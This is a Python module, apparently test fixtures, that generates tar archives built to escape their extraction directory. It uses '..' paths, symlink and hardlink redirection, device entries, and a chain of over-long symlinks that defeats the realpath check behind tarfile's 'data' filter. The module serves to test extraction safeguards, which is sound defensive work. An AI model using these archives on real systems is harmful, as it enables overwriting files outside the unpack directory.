"""Archives that try to write outside of the directory where they are unpacked."""

import io
import tarfile
from collections.abc import Callable, Iterable

Member = tuple[str, bytes, str]  # name, type, name that a link leads to


def tar(members: Iterable[Member], content: bytes = b"x") -> bytes:
    written = io.BytesIO()
    with tarfile.open(fileobj=written, mode="w", format=tarfile.PAX_FORMAT) as archive:
        for name, kind, link in members:
            entry = tarfile.TarInfo(name)
            entry.type, entry.linkname, entry.mode = kind, link, 0o755
            entry.size = len(content) if kind == tarfile.REGTYPE else 0
            archive.addfile(entry, io.BytesIO(content))
    return written.getvalue()


def over_long_links(outside: str) -> list[Member]:
    """A chain of links whose real path is longer than the kernel takes: `realpath`, which the `data` filter relies on, stops
    looking there, and takes the way out that follows for a directory of the archive."""
    directory, letters = "d" * 247, "abcdefghijklmnop"
    members: list[Member] = []
    path = ""
    for letter in letters:
        members += [(f"{path}{directory}", tarfile.DIRTYPE, ""), (f"{path}{letter}", tarfile.SYMTYPE, directory)]
        path += f"{directory}/"
    last = f"{'/'.join(letters)}/{'l' * 254}"
    return [
        *members,
        (last, tarfile.SYMTYPE, "../" * len(letters)),
        ("escape", tarfile.SYMTYPE, f"{last}{'/..' * len(letters)}{outside}"),
        ("hard", tarfile.LNKTYPE, "escape/kept"),
        ("hard", tarfile.REGTYPE, ""),
    ]


OUTSIDE: list[Callable[[str], list[Member]]] = [
    over_long_links,
    lambda outside: [(f"..{outside}/evil", tarfile.REGTYPE, "")],
    lambda outside: [(f"{'../' * 20}{outside}/evil", tarfile.REGTYPE, "")],
    lambda outside: [("link", tarfile.SYMTYPE, outside), ("link/evil", tarfile.REGTYPE, "")],
    lambda outside: [("link", tarfile.LNKTYPE, f"{'../' * 20}{outside}/kept"), ("link", tarfile.REGTYPE, "")],
    lambda outside: [("link", tarfile.LNKTYPE, f"{outside}/kept"), ("link", tarfile.REGTYPE, "")],
    lambda _: [("disk", tarfile.BLKTYPE, "")],
    lambda _: [("memory", tarfile.CHRTYPE, "")],
]
